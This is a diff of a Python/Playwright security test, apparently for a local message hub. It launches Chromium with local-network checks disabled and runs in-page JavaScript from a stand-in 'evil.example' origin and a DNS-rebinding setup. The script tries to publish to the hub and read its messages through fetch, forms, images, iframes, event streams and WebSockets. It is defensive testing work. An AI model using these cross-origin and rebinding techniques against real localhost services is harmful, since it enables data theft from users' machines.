@@ -1,7 +1,7 @@
-"""A page of somebody else tries to use a hub on its visitor's machine: evil_page.py PORT_OF_THE_HUB
+"""Attacks a hub on localhost from cross-origin pages. Usage: evil_page.py HUB_PORT
 
-Prints where the page is from, and each way in which it got to read what was published. What it got to publish, subscribers see.
-CHROMIUM names the browser.
+Prints the name of each attacker and every method by which it read a message. The caller detects writes by subscribing.
+CHROMIUM is the path of the browser executable.
 """
 
 import http.server
@@ -11,55 +11,56 @@ import threading
 
 from playwright.sync_api import sync_playwright
 
-HUB = sys.argv[1]
+HUB_PORT = sys.argv[1]
 
-# Runs in the page. `who` tells subscribers where a message is from.
-ATTACK = """async ([hub, who]) => {
-  const read = [];
-  const see = (how, text) => String(text).includes("secret") && read.push(how);
-  const end = (target, ...events) => new Promise((done) => events.forEach((event) => target.addEventListener(event, done)));
+# Runs in the page. Each published message includes `attacker`, so that subscribers can identify its source.
+ATTACK = """async ([hub, attacker]) => {
+  const leaks = [];
+  const recordLeak = (vector, text) => String(text).includes("secret") && leaks.push(vector);
+  const nextEvent = (target, ...events) =>
+    new Promise((resolve) => events.forEach((event) => target.addEventListener(event, resolve)));
   const add = (name, attributes, parent = document.body) => {
     const element = Object.assign(document.createElement(name), attributes);
     parent.append(element);
     return element;
   };
-  const link = (how) => `${hub}/ops/publish?message=${who}+${how}`;
-  const past = (kind) => `${hub}/ops/${kind}?since=all`;
+  const publishUrl = (vector) => `${hub}/ops/publish?message=${attacker}+${vector}`;
+  const historyUrl = (kind) => `${hub}/ops/${kind}?since=all`;
 
-  for (const [how, address, options] of [
+  for (const [vector, address, options] of [
     ["fetch", `${hub}/ops`, {}],
     ["no-cors", `${hub}/ops`, { mode: "no-cors" }],
     ["json", hub, { headers: { "Content-Type": "application/json" } }],
     ["command", `${hub}/v1/publish`, { mode: "no-cors" }],
   ]) {
-    const text = `${who} ${how}`;
-    const body = { json: { topic: "ops", message: text }, command: { channel: "ops", data: text } }[how];
+    const text = `${attacker} ${vector}`;
+    const body = { json: { topic: "ops", message: text }, command: { channel: "ops", data: text } }[vector];
     await fetch(address, { method: "POST", body: body ? JSON.stringify(body) : text, ...options }).catch(() => {});
   }
-  await end(add("img", { src: link("image") }), "load", "error");
-  await end(add("script", { src: link("script") }), "load", "error");
-  await end(add("iframe", { src: link("frame") }), "load", "error");
-  const frame = add("iframe", { name: "answer" });
-  const form = add("form", { action: `${hub}/ops`, method: "post", enctype: "text/plain", target: "answer" });
-  add("input", { name: `${who} form`, value: "" }, form);
-  const answered = end(frame, "load");
+  await nextEvent(add("img", { src: publishUrl("image") }), "load", "error");
+  await nextEvent(add("script", { src: publishUrl("script") }), "load", "error");
+  await nextEvent(add("iframe", { src: publishUrl("frame") }), "load", "error");
+  const frame = add("iframe", { name: "response" });
+  const form = add("form", { action: `${hub}/ops`, method: "post", enctype: "text/plain", target: "response" });
+  add("input", { name: `${attacker} form`, value: "" }, form);
+  const submitted = nextEvent(frame, "load");
   form.submit();
-  await answered;
+  await submitted;
 
-  for (const address of [`${past("json")}&poll=1`, `${hub}/v1/history?channel=ops`]) {
-    see(address.slice(hub.length), await fetch(address).then((response) => response.text(), () => ""));
+  for (const address of [`${historyUrl("json")}&poll=1`, `${hub}/v1/history?channel=ops`]) {
+    recordLeak(address.slice(hub.length), await fetch(address).then((response) => response.text(), () => ""));
   }
-  const events = new EventSource(past("sse"));
-  see("event stream", (await end(events, "message", "error")).data);
+  const events = new EventSource(historyUrl("sse"));
+  recordLeak("event stream", (await nextEvent(events, "message", "error")).data);
   events.close();
-  const listener = new WebSocket(past("ws").replace("http", "ws"));
-  listener.onmessage = ({ data }) => see("websocket", data) && listener.close();
-  await end(listener, "close");
+  const listener = new WebSocket(historyUrl("ws").replace("http", "ws"));
+  listener.onmessage = ({ data }) => recordLeak("websocket", data) && listener.close();
+  await nextEvent(listener, "close");
   const socket = new WebSocket(`${hub.replace("http", "ws")}/v1/connect`);
-  socket.onopen = () => socket.send(JSON.stringify({ op: "publish", channel: "ops", data: `${who} websocket`, id: 1 }));
+  socket.onopen = () => socket.send(JSON.stringify({ op: "publish", channel: "ops", data: `${attacker} websocket`, id: 1 }));
   socket.onmessage = () => socket.close();
-  await end(socket, "close");
-  return read;
+  await nextEvent(socket, "close");
+  return leaks;
 }"""
 
 
@@ -76,26 +77,26 @@ class Page(http.server.BaseHTTPRequestHandler):
 
 server = http.server.ThreadingHTTPServer(("127.0.0.1", 0), Page)
 threading.Thread(target=server.serve_forever, daemon=True).start()
-elsewhere = f"evil.example:{server.server_port}"
+attacker_host = f"evil.example:{server.server_port}"
 
 with sync_playwright() as playwright:
-    # Newer browsers ask before a page may use the local network. The hub must not rely on that.
+    # Newer browsers prompt before a page may use the local network. The hub must not rely on that.
     arguments = [
         "--no-sandbox",
         "--host-resolver-rules=MAP evil.example 127.0.0.1",
         "--disable-features=LocalNetworkAccessChecks,BlockInsecurePrivateNetworkRequests",
     ]
     browser = playwright.chromium.launch(executable_path=os.environ["CHROMIUM"], args=arguments)
-    for who, page_at, hub in [
-        ("stranger", f"http://{elsewhere}/", f"http://127.0.0.1:{HUB}"),
-        ("neighbour", f"http://localhost:{server.server_port}/", f"http://localhost:{HUB}"),
-        # DNS rebinding: the name led to the attacker's server first, and leads to this machine now.
-        ("rebinder", f"http://evil.example:{HUB}/kittens", f"http://evil.example:{HUB}"),
+    for attacker, page_url, hub in [
+        ("stranger", f"http://{attacker_host}/", f"http://127.0.0.1:{HUB_PORT}"),
+        ("neighbour", f"http://localhost:{server.server_port}/", f"http://localhost:{HUB_PORT}"),
+        # DNS rebinding: the name first resolved to the attacker's server, and now resolves to localhost.
+        ("rebinder", f"http://evil.example:{HUB_PORT}/kittens", f"http://evil.example:{HUB_PORT}"),
     ]:
         page = browser.new_page()
         page.route("**/kittens", lambda route: route.fulfill(body="<!doctype html>", content_type="text/html"))
-        page.goto(page_at)
-        print(who)
-        for how in page.evaluate(ATTACK, [hub, who]):
-            print(who, "reads by", how)
+        page.goto(page_url)
+        print(attacker)
+        for vector in page.evaluate(ATTACK, [hub, attacker]):
+            print(attacker, "read via", vector)
     browser.close()
